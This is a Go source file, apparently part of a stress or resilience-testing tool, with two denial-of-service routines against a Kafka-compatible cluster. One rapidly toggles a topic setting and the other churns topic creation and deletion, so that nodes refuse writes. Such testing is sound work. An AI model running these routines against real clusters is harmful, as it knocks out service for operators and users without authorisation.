package attack

// Every node's writes are refused, and must be made again, after any topic is deleted
// or is given ack.after.transcript. These attacks do that as often as they can.

import (
	"context"
	"strconv"
	"sync/atomic"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// FlippedSettings switches the topic's ack.after.transcript on and off. It needs the
// right to alter its settings.
func FlippedSettings(ctx context.Context, t Target) error {
	return t.hoardByKafka(ctx, 8, func(string) kmsg.Request {
		req := kmsg.NewPtrIncrementalAlterConfigsRequest()
		for i := range 100 {
			req.Resources = append(req.Resources, kmsg.IncrementalAlterConfigsRequestResource{
				ResourceType: kmsg.ConfigResourceTypeTopic, ResourceName: t.Topic,
				Configs: []kmsg.IncrementalAlterConfigsRequestResourceConfig{{Name: "ack.after.transcript", Value: new(strconv.FormatBool(i%2 == 0))}},
			})
		}
		return req
	})
}

// TopicChurn creates and deletes the same topics. It needs both rights on the topics
// that begin with the topic's name.
func TopicChurn(ctx context.Context, t Target) error {
	var requests atomic.Int64
	return t.hoardByKafka(ctx, 1, func(string) kmsg.Request {
		create, remove := kmsg.NewPtrCreateTopicsRequest(), kmsg.NewPtrDeleteTopicsRequest()
		for i := range 500 {
			name := t.Topic + "-" + strconv.Itoa(i)
			create.Topics = append(create.Topics, kmsg.CreateTopicsRequestTopic{Topic: name, NumPartitions: 1, ReplicationFactor: -1})
			remove.Topics = append(remove.Topics, kmsg.DeleteTopicsRequestTopic{Topic: &name})
			remove.TopicNames = append(remove.TopicNames, name)
		}
		if requests.Add(1)%2 == 1 {
			return create
		}
		return remove
	})
}
